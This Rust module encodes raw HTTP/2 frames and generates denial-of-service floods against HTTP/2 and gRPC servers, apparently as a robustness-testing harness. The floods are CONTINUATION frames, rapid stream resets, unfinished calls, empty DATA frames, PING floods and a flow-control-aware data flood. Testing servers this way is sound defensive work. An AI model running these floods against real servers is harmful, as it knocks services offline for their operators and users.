//! Raw HTTP/2 frames, for sending what a well-behaved client never would.

use tokio::io::{AsyncRead, AsyncReadExt, AsyncWrite, AsyncWriteExt, split};

/// The client connection preface.
pub const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";
/// The maximum frame size, unless the server raises it.
const FRAME_BYTES: usize = 16 << 10;
/// The initial flow control window.
const WINDOW_BYTES: i64 = (1 << 16) - 1;

/// Encodes one frame.
pub fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
    let length = u32::try_from(payload.len()).unwrap().to_be_bytes();
    let head = [&length[1..], &[kind, flags], &stream.to_be_bytes()].concat();
    [head, payload.to_vec()].concat()
}

/// A generator that returns a flood's next frames, given the iteration count.
pub type Frames = Box<dyn Fn(u32) -> Vec<u8>>;

/// Returns each flood attack's name, initial frames and generator.
pub fn floods() -> [(&'static str, Vec<u8>, Frames); 5] {
    // In HPACK, 0x83 is `:method: POST`. This is a never-indexed header with a 100-byte value.
    let header = [&[0x10, 1, b'x', 100][..], &[b'y'; 100]].concat();
    let continuation = frame(9, 0, 1, &header.repeat(100));
    let open_stream = |stream| frame(1, 4, stream, &[0x83, 0x86, 0x84]);
    [
        ("continuations", frame(1, 0, 1, &[0x83]), Box::new(move |_| continuation.clone())),
        (
            "resets",
            vec![],
            Box::new(move |count| {
                let stream = count * 2 + 1;
                [open_stream(stream), frame(3, 0, stream, &8_u32.to_be_bytes())].concat()
            }),
        ),
        (
            "calls that are never finished",
            vec![],
            Box::new(move |count| open_stream(count * 2 + 1)),
        ),
        ("empty data", open_stream(1), Box::new(|_| frame(0, 0, 1, &[]))),
        ("pings", vec![], Box::new(|_| frame(6, 0, 0, &[7; 8]))),
    ]
}

/// Encodes the headers of a gRPC call.
fn call(stream: u32, path: &str) -> Vec<u8> {
    let encode =
        |encode: &str| [&[u8::try_from(encode.len()).unwrap()], encode.as_bytes()].concat();
    // Use HPACK static indexes for `:method: POST`, `:scheme: http`, and the names `:path` and
    // `content-type`.
    let headers =
        [&[0x83, 0x86, 0x04][..], &encode(path), &[0x0f, 0x10], &encode("application/grpc")];
    frame(1, 4, stream, &headers.concat())
}

/// Encodes `count` concurrent calls, each with an empty message.
pub fn calls(count: u32, path: &str) -> Vec<u8> {
    let encode_call = |count| {
        let stream = count * 2 + 1;
        [call(stream, path), frame(0, 1, stream, &[0; 5])].concat()
    };
    [PREFACE, &frame(4, 0, 0, &[]), &(0..count).flat_map(encode_call).collect::<Vec<_>>()].concat()
}

/// The flow control windows granted by the server.
struct Windows {
    initial: i64,
    connection: i64,
    /// The window for each call, or `None` if the call was rejected.
    calls: Vec<Option<i64>>,
}

impl Windows {
    fn handle_frame(&mut self, kind: u8, stream: u32, payload: &[u8]) {
        let decode = |bytes: &[u8]| i64::from(u32::from_be_bytes(bytes.try_into().unwrap()));
        let call = usize::try_from(stream / 2).unwrap();
        match kind {
            // `RST_STREAM` means that the server reset the call.
            3 => self.calls[call] = None,
            4 => {
                for setting in
                    payload.as_chunks::<6>().0.iter().filter(|setting| setting[..2] == [0, 4])
                {
                    let delta = decode(&setting[2..]) - self.initial;
                    self.initial += delta;
                    self.calls.iter_mut().flatten().for_each(|window| *window += delta);
                }
            }
            8 if stream == 0 => self.connection += decode(payload),
            8 => {
                if let Some(window) = &mut self.calls[call] {
                    *window += decode(payload);
                }
            }
            _ => {}
        }
    }

    /// Returns a call that can accept more data, and how many bytes to send.
    fn next(&self) -> Option<(usize, usize)> {
        let open_calls =
            self.calls.iter().enumerate().filter_map(|(index, window)| Some((index, (*window)?)));
        let (call, window) = open_calls.max_by_key(|(_, window)| *window)?;
        let available =
            usize::try_from(window.min(self.connection)).ok().filter(|available| *available > 0)?;
        Some((call, available.min(FRAME_BYTES)))
    }
}

/// Opens `calls` concurrent calls that each announce a message of `length` bytes, and sends as much
/// as the server accepts, up to `max_bytes` bytes in total. Returns the number of bytes sent before
/// the server disconnected or stopped accepting data.
pub async fn flood_with_data(
    stream: impl AsyncRead + AsyncWrite,
    path: &str,
    calls: usize,
    length: u32,
    max_bytes: usize,
) -> usize {
    let (mut reader, mut writer) = split(stream);
    let initial = WINDOW_BYTES;
    let mut windows = Windows { initial, connection: initial, calls: vec![Some(initial); calls] };

    let stream_id = |call: usize| u32::try_from(call * 2 + 1).unwrap();
    let heads = (0..calls).map(|index| {
        let message = frame(0, 0, stream_id(index), &[&[0][..], &length.to_be_bytes()].concat());
        [call(stream_id(index), path), message].concat()
    });
    let preamble = [PREFACE, &frame(4, 0, 0, &[]), &heads.collect::<Vec<_>>().concat()].concat();
    if writer.write_all(&preamble).await.is_err() {
        return 0;
    }

    windows.connection -= 5 * i64::try_from(calls).unwrap();
    windows.calls.iter_mut().flatten().for_each(|window| *window -= 5);

    let mut sent = 0;
    let zeros = [0; FRAME_BYTES];
    while sent < max_bytes {
        if let Some((call, length)) = windows.next() {
            if writer.write_all(&frame(0, 0, stream_id(call), &zeros[..length])).await.is_err() {
                break;
            }
            let length_sent = i64::try_from(length).unwrap();
            windows.connection -= length_sent;
            windows.calls[call] = windows.calls[call].map(|window| window - length_sent);
            sent += length;
            continue;
        }

        let mut head = [0; 9];
        if reader.read_exact(&mut head).await.is_err() {
            break;
        }
        let length = u32::from_be_bytes([0, head[0], head[1], head[2]]);
        let mut payload = vec![0; usize::try_from(length).unwrap()];
        if reader.read_exact(&mut payload).await.is_err() {
            break;
        }

        let stream = u32::from_be_bytes([head[5], head[6], head[7], head[8]]);
        let is_new = head[3] != 4 || head[4] == 0;
        if is_new {
            windows.handle_frame(head[3], stream, &payload);
        }
        if head[3] == 4 && is_new && writer.write_all(&frame(4, 1, 0, &[])).await.is_err() {
            break;
        }
    }

    sent
}
